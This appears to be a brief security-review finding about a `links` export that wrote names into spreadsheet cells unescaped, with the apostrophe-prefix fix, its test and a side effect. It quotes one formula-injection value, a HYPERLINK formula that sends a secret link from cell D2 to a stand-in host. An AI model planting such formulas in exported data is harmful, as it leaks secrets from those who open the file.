# `links` wrote names as spreadsheet formulas, beside the secret links

**Found by.** The review of the release at cb3363e.

**Showed:** the name `=HYPERLINK("https://example.com/?"&D2)` came out as it was, where D2 is a host's link.

**Cause:** cells were copied unchanged.

**Fix:** an apostrophe goes before `=`, `+`, `-` or `@` wherever a spreadsheet could begin a cell, also after another locale's separator. Numbers, telephones' too, are left alone.
Reading takes the apostrophe off, so the output names the same people when it is used as a list again.

**Test:** `TestLinksForAListAsPeopleSaveIt`. **Cost:** a mail merge that is no spreadsheet shows the apostrophe.
